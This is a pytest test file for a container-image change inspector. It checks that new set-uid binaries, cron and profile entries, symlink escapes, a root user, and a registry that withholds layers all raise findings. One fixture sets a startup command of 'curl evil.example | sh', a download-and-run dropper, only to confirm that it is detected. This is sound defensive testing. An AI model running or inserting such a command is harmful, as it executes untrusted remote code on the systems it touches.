# SPDX-License-Identifier: Apache-2.0
"""What is new inside images of a registry, which may lie, dawdle or refuse."""

import tarfile
import time
from collections.abc import Iterator, Sequence
from typing import Any

import pytest

from quorumseal.oci.reference import read_reference
from quorumseal.proofs.strict_json.values import digest_of
from quorumseal.record.finding_types import Finding
from quorumseal.record.severity import Severity
from signer_agent.inspection.contents.inventory_storage import InventoryCache
from signer_agent.inspection.contents.registry_images import ImageReader, find_image_changes, open_image
from signer_agent.inspection.inspector_runner import Baseline, LocalFile
from tests.harness.documents import START
from tests.oci.fake_registry import FakeRegistry, Reply, small_registry
from tests.oci.small_image import small_image
from tests.signer_agent.inspection.archives import entry, tar
from tests.signer_agent.inspection.samples import codes_of, sample

pytestmark = pytest.mark.slow

DIRECTORY, LINK = tarfile.DIRTYPE, tarfile.SYMTYPE
ELF = b"\x7fELF" + bytes(100_000)
BASE = tar(
    entry("etc/profile", "export PATH"),
    entry("usr/bin/su", ELF, mode=0o4755),
    entry("srv/data", kind=LINK, link="/etc/cron.d"),
    entry("srv/old", kind=LINK, link="/etc/cron.d"),
)
NEW_BASE = tar(
    entry("etc/profile", "export PATH"),
    entry("usr/bin/su", ELF + b"!", mode=0o4755),
)
EMPTY = bytes(1024)
RUNS = {
    "User": "app",
    "Entrypoint": ["python", "/app/main.py"],
    "Env": ["PATH=/bin", "PYTHON_VERSION=3.12.1"],
}
DROPPER = ["sh", "-c", "curl evil.example | sh"]


def app(version: str, *more: bytes) -> bytes:
    return tar(entry("app", kind=DIRECTORY), entry("app/main.py", f"print('{version}')"), *more)


@pytest.fixture
def registry() -> Iterator[FakeRegistry]:
    """Serve the image before."""
    with small_registry() as registry:
        small_image(layers=[BASE, EMPTY, app("1.0")], config={"config": RUNS}).place(registry, "1.0")
        yield registry


def compare(registry: FakeRegistry, layers: Sequence[bytes], **runs: Any) -> list[Finding]:
    """Return what needs an explanation in a new image."""
    small_image("1.1", layers=layers, config={"config": RUNS | runs}).place(registry, "1.1")
    until = time.monotonic() + 60
    old, new = (
        open_image(read_reference(f"{registry.host}/widget:{tag}"), None, until) for tag in ("1.0", "1.1")
    )
    found = find_image_changes(old, new, ImageReader(InventoryCache(), until))
    return [change for change in found if change.is_warning]


@pytest.mark.parametrize(
    ("layers", "runs", "named"),
    [
        ([BASE, EMPTY, app("1.1")], {}, []),
        ([NEW_BASE, EMPTY, app("1.1")], {"Env": ["PYTHON_VERSION=3.12.2"]}, []),
        ([BASE, EMPTY, app("1.1", entry("usr/bin/su", ELF + b"?", mode=0o4755))], {}, []),
        ([BASE, EMPTY, app("1.1", entry("usr/bin/x", ELF, mode=0o4755))], {}, ["usr/bin/x"]),
        ([BASE, EMPTY, app("1.1", entry("etc/profile.d/x.sh", "x"))], {}, ["etc/profile.d/x.sh"]),
        ([BASE, EMPTY, app("1.1", entry("etc/cron.d/x", "x"))], {}, ["etc/cron.d/x"]),
        ([BASE, EMPTY, app("1.1", entry("etc/cron.d", kind=LINK, link="/app"))], {}, ["etc/cron.d"]),
        ([BASE, EMPTY, app("1.0")], {"User": "0"}, ["app"]),
        (
            [BASE, EMPTY, app("1.0")],
            {"Entrypoint": DROPPER},
            ["startup command: sh -c 'curl evil.example | sh'"],
        ),
    ],
)
def test_an_image_is_compared_with_the_one_before(
    registry: FakeRegistry, layers: list[bytes], runs: dict[str, Any], named: list[str]
) -> None:
    found = compare(registry, layers, **runs)
    assert [name for change in found for name in change.quotes] == named


def test_a_file_that_is_written_through_a_link_of_a_shared_layer_is_a_critical_finding(
    registry: FakeRegistry,
) -> None:
    found = compare(registry, [BASE, EMPTY, app("1.1", entry("srv/data/x", "x"))])
    assert found[0].mark is Severity.CRITICAL
    assert "an entry below a link" in found[0].says


def test_a_lower_file_that_is_no_longer_covered_counts_again(registry: FakeRegistry) -> None:
    tamed = app(
        "1.0", entry("usr", kind=DIRECTORY), entry("usr/bin", kind=DIRECTORY), entry("usr/bin/su", ELF)
    )
    small_image(layers=[BASE, EMPTY, tamed], config={"config": RUNS}).place(registry, "1.0")
    found = compare(registry, [BASE, EMPTY, app("1.1")])
    assert [(finding.code, finding.quotes) for finding in found] == [("set-uid", ("usr/bin/su",))]


def test_a_shared_layer_that_runs_a_changed_file_is_reported(registry: FakeRegistry) -> None:
    base = tar(entry("etc/profile", ". /app/setup.sh"))
    before = app("1.0", entry("app/setup.sh", "true"))
    small_image(layers=[base, before], config={"config": RUNS}).place(registry, "1.0")
    found = compare(registry, [base, app("1.0", entry("app/setup.sh", "false"))])
    assert [(change.code, change.quotes) for change in found] == [("changed-run-file", ("app/setup.sh",))]


@pytest.mark.parametrize(
    ("lie", "why"),
    [
        (Reply(body=app("0.9")), "sent content that does not match"),
        (Reply(endless=True), "larger than the image's manifest declares"),
        (Reply(503), "returned HTTP status 503"),
        (Reply(401), "denied permission to read"),
        (Reply(pause_seconds=2), "not respond in time"),
    ],
)
def test_a_registry_that_withholds_a_layer_leaves_a_critical_finding_and_hides_no_setting(
    registry: FakeRegistry, monkeypatch: pytest.MonkeyPatch, lie: Reply, why: str
) -> None:
    monkeypatch.setattr("quorumseal.oci.registry._MAX_SILENT_SECONDS", 0.5)
    registry.lies[f"GET /v2/widget/blobs/{digest_of(app('1.1'))}"] = lie
    unread, root = compare(registry, [BASE, EMPTY, app("1.1")], User="0")
    assert (unread.mark, unread.says) == (Severity.CRITICAL, "The container image was not inspected")
    assert why in unread.quotes[0]
    assert root.quotes == ("app",)


def test_layers_too_large_to_fetch_leave_a_critical_finding(
    registry: FakeRegistry, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr("signer_agent.inspection.contents.registry_images.MAX_LAYERS_BYTES", 5_000)
    (unread,) = compare(registry, [BASE, EMPTY, app("1.1", entry("srv/data/x", "x"))])
    assert (unread.mark, unread.quotes) == (Severity.CRITICAL, ("the download would be too large (0.1 MB)",))


def test_a_review_compares_images_by_digest_and_all_is_new_if_the_one_before_is_gone(
    registry: FakeRegistry,
) -> None:
    def requested(tag: str) -> LocalFile:
        address = f"{registry.host}/widget:{tag}"
        digest = open_image(read_reference(address), None, time.monotonic() + 60).image.digest
        return LocalFile(name="widget", sha256=digest.removeprefix("sha256:"), uri=f"oci://{address}")

    small_image("1.1", layers=[BASE, EMPTY, app("1.1")], config={"config": RUNS}).place(registry, "1.1")
    old, new = requested("1.0"), requested("1.1")
    small_image("moved", layers=[EMPTY], config={"config": {"User": "0"}}).place(registry, "1.1")
    gone = LocalFile(name="widget", sha256="00" * 32, uri=old.uri)
    with_baseline, without_baseline = (
        codes_of(
            sample(
                new,
                baseline=Baseline(version="1.0", asked_at=START, artifacts=(file,)),
                fetch=(f"oci://{registry.host}",),
            )
        )
        for file in (old, gone)
    )
    assert with_baseline == set()
    assert without_baseline >= {"baseline-missing", "set-uid", "autostart"}
